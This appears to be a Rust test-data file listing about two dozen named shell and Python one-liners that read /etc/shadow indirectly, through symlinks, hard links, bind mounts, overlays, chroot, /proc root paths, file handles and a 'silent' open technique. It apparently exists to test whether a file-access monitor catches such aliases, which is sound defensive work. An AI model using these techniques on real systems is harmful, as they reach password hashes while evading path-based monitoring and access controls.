//! Attacks that read a sensitive file through an alias, such as a symlink, hard link or bind mount.

/// The name and shell script of each attack. They all target /etc/shadow.
pub const ALIASES: &[(&str, &str)] = &[
    ("symlink", "ln -s /etc/shadow $T/s; cat $T/s > /dev/null"),
    (
        "directory-symlink",
        "ln -s /etc $T/d; cat $T/d/shadow > /dev/null",
    ),
    (
        "hard-link",
        "ln /etc/shadow $T/h; cat $T/h > /dev/null; rm -f $T/h",
    ),
    ("proc-root", "cat /proc/self/root/etc/shadow > /dev/null"),
    ("dots", "cat //etc/./../etc//shadow > /dev/null"),
    ("relative", "(cd /etc && cat shadow > /dev/null)"),
    (
        "descriptor",
        "python3 -c \"import os; os.open('shadow', os.O_RDONLY, dir_fd=os.open('/etc', os.O_PATH))\"",
    ),
    (
        "reopened",
        "python3 -c \"import os; os.open('/proc/self/fd/%d' % os.open('/etc/shadow', os.O_PATH), os.O_RDONLY)\"",
    ),
    (
        "bind-file",
        "touch $T/bf; unshare -m sh -c \"mount --bind /etc/shadow $T/bf && cat $T/bf > /dev/null\"",
    ),
    (
        "bind-directory",
        "mkdir $T/bd; unshare -m sh -c \"mount --bind /etc $T/bd && cat $T/bd/shadow > /dev/null\"",
    ),
    (
        "overlay",
        "private 'overlay /etc o; cat o/shadow > /dev/null'",
    ),
    (
        "handle",
        "python3 -c \"
import ctypes, os
libc = ctypes.CDLL(None, use_errno=True)
handle = (ctypes.c_uint32 * 34)(128)
mount = ctypes.c_int()
assert libc.name_to_handle_at(-100, b'/etc/shadow', handle, ctypes.byref(mount), 0) == 0
fd = libc.open_by_handle_at(os.open('/etc', os.O_RDONLY), handle, os.O_RDONLY)
assert fd >= 0, os.strerror(ctypes.get_errno())
\"",
    ),
    (
        "chroot",
        "python3 -c \"import os; os.chroot('/etc'); os.chdir('/'); os.open('/shadow', os.O_RDONLY)\"",
    ),
    (
        "mount-namespace",
        "unshare -m sh -c \"sleep 2\" & sleep 0.3; cat /proc/$!/root/etc/shadow > /dev/null; wait",
    ),
    (
        "renamed-directory",
        "mkdir $T/before; ln /etc/shadow $T/before/h; mv $T/before $T/after; cat $T/after/h > /dev/null; rm -rf $T/after",
    ),
    (
        "working-directory",
        "(cd /etc && cat /proc/self/cwd/shadow > /dev/null)",
    ),
    (
        "dev-fd",
        "python3 -c \"import os; os.open('/dev/fd/%d/shadow' % os.open('/etc', os.O_PATH), os.O_RDONLY)\"",
    ),
    (
        "thread-root",
        "cat /proc/thread-self/root/proc/self/root/etc/shadow > /dev/null",
    ),
    (
        "overlay-chmod",
        "private 'overlay /etc o; chmod 644 o/shadow; cat o/shadow > /dev/null'",
    ),
    (
        "overlay-rename",
        "private 'overlay /etc o; mv o/shadow o/x; cat o/x > /dev/null'",
    ),
    (
        "overlay-link",
        "private 'overlay /etc o; ln o/shadow o/x; cat o/x > /dev/null'",
    ),
    (
        "overlay-metacopy",
        "private 'overlay /etc o ,metacopy=on; chmod 644 o/shadow; cat o/shadow > /dev/null'",
    ),
    (
        "overlay-on-overlay",
        "private 'overlay /etc o; overlay o p; cat p/shadow > /dev/null'",
    ),
    (
        "overlay-as-root",
        "in_image 'mv /etc/shadow /x; cat /x > /dev/null'",
    ),
    ("silent-ring", "technique open_silently /etc/shadow"),
    (
        "silent-ring-symlink",
        "ln -s /etc/shadow quiet; technique open_silently quiet",
    ),
    (
        "silent-ring-worker",
        "technique open_silently /proc/self/root/etc/shadow 16",
    ),
];
